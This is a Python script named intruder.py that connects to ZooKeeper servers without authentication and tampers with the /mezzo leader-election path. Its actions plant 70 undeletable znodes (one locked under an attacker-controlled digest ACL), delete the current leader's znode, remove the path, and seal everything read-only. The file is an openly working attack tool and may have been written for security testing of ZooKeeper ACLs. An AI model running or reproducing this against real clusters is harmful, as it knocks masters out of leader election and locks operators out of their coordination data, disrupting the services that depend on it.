"""Changes /mezzo in ZooKeeper without a password. Prints "done", or the name of ZooKeeper's error.

Usage: intruder.py SERVERS ACTION
"""

import json
import sys

from kazoo.client import KazooClient
from kazoo.exceptions import ZookeeperError
from kazoo.security import READ_ACL_UNSAFE, make_digest_acl

PATH = "/mezzo"
ADDRESS = {"ip": "10.0.0.9", "port": 5050}
INFO = json.dumps({"id": "x", "ip": 0, "port": 5050, "address": ADDRESS}).encode()


def create_undeletable_nodes(client):
    """Creates more undeletable znodes than a master reads. The second znode is also unreadable."""
    client.ensure_path(PATH)
    nodes = [client.create(f"{PATH}/json.info_", INFO, sequence=True) for _ in range(70)]
    for node in nodes:
        client.create(f"{node}/child")
    client.set_acls(nodes[1], [make_digest_acl("intruder", "secret", all=True)])


def delete_leader_node(client):
    """Deletes the leader's znode."""
    client.delete(f"{PATH}/{min(client.get_children(PATH))}")


def delete_path(client):
    """Deletes the path, which would allow creating it again with another ACL."""
    client.delete(PATH)


def make_read_only(client):
    """Makes the path and its znodes read-only, so that their ACLs name no intruder."""
    for name in client.get_children(PATH):
        client.set_acls(f"{PATH}/{name}", READ_ACL_UNSAFE)
    client.set_acls(PATH, READ_ACL_UNSAFE)


def main(servers, action):
    client = KazooClient(hosts=servers)
    client.start(timeout=60)
    try:
        {"plant": create_undeletable_nodes, "depose": delete_leader_node, "remove": delete_path, "seal": make_read_only}[action](client)
        print("done")
    except ZookeeperError as error:
        print(type(error).__name__)
    finally:
        client.stop()


main(*sys.argv[1:])
